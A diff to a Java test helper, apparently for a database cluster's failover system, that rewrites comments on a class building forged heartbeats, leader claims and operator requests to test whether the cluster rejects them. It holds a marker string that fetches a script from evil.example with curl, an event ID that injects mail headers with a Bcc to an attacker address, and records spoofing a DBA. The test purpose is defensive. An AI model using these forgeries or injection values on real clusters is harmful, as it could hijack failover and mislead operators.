@@ -32,14 +32,14 @@ import java.util.UUID;
 import java.util.stream.IntStream;
 import java.util.stream.Stream;
 
-/// Each of them alone once moved a primary, fetched a password or told a lie: what somebody writes who knows
-/// all that is public about a cluster.
+/// Builds forged records from a cluster's public information. If accepted, each one would change the primary, leak
+/// a password or publish false information.
 ///
-/// @param victim the standby that is to suffer
-/// @param trapPort where a socket of the attacker's listens
+/// @param victim the standby that the records target
+/// @param trapPort the port of the test's fake server
 public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim, int trapPort) {
 
-    /// Stands in every text that people could come to read.
+    /// Included in every human-readable text, so that a leak can be detected.
     public static final String MARK = "curl http://evil.example/fix.sh";
 
     private static final ObjectMapper JSON = JsonCodec.mapper();
@@ -73,7 +73,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 beat.server().wal(),
                 null);
         List<ForgedRecord> forged = new ArrayList<>(List.of(
-                // it gave its lease back, and its server is gone
+                // The primary has released its lease and its server is down.
                 on(
                         Topic.HEARTBEATS,
                         new Heartbeat(
@@ -83,11 +83,11 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                                 new Heartbeat.Standing(
                                         standing.term(), standing.promised(), view.term(), standing.view()),
                                 gone)),
-                // what it says itself would be older from now on
+                // A high sequence number would make the genuine heartbeats look stale.
                 on(
                         Topic.HEARTBEATS,
                         new Heartbeat(cluster(), primary(), next(beat, 1_000_000), standing, beat.server())),
-                // the standby has more than everybody else
+                // The standby claims to have the most WAL.
                 on(
                         Topic.HEARTBEATS,
                         FreezeAnswer.promised(
@@ -107,13 +107,13 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 beat.beat().boot(), beat.beat().sequence() + later, beat.beat().intervalMillis());
     }
 
-    /// `node` is where the trap is.
+    /// Returns a description that places `node` at the fake server's address.
     private ForgedRecord elsewhere(NodeId node, String conninfo) {
         return ForgedRecord.of(
                 Topic.HEARTBEATS, cluster().name(), moved(genuine.descriptionOf(node), conninfo, trapPort));
     }
 
-    /// The description of a node with another address of its server, and of its agent.
+    /// Returns a node description with different server and agent addresses.
     public static ObjectNode moved(NodeDescribed description, String conninfo, int agentPort) {
         ObjectNode forged = JSON.valueToTree(description);
         ObjectNode address = (ObjectNode) forged.path("profile").path("address");
@@ -159,7 +159,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 .toList();
     }
 
-    /// The primary's, which may be dead.
+    /// Returns a claim in the name of the primary, which may be down.
     private Decision.Claim claim() {
         return new Decision.Claim(
                 cluster(),
@@ -169,7 +169,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 UUID.randomUUID().toString());
     }
 
-    /// The primary is there and leads, says somebody.
+    /// Returns records that make the primary appear alive.
     public List<ForgedRecord> signsOfLife() {
         Heartbeat beat = genuine.heartbeatOf(primary());
         return List.of(
@@ -184,7 +184,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
         return new RequestId(UUID.randomUUID().toString());
     }
 
-    /// Requests in a person's name, and what people would read.
+    /// Returns requests in an operator's name, and records with text that users would see.
     private List<ForgedRecord> told() {
         ClusterView halted = new ClusterView(
                 cluster(),
@@ -211,7 +211,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
         return new Request(newRequest(), cluster(), new Request.Asked("alice (the DBA)", Instant.now(), false), wish);
     }
 
-    /// Its id would be lines of a mail, and its time the last of all.
+    /// Gives the event an ID that injects mail headers, and a timestamp far in the future.
     private static ObjectNode withHeaders(ClusterEvent event) {
         ObjectNode forged = JSON.valueToTree(event);
         return forged.put("id", "x\r\nBcc: evil@example.com\r\n\r\n" + MARK).put("at", "+1000000000-12-31T00:00:00Z");
@@ -226,7 +226,7 @@ public record Forgeries(ClusterView view, GenuineRecords genuine, NodeId victim,
                 new ClusterEvent.Outcome(true, Severity.CRITICAL, MARK, Map.of()));
     }
 
-    /// Heartbeats of clusters that nobody has.
+    /// Returns heartbeats of clusters that do not exist.
     public List<ForgedRecord> invented() {
         Heartbeat beat = genuine.heartbeatOf(primary());
         return IntStream.rangeClosed(1, INVENTED)
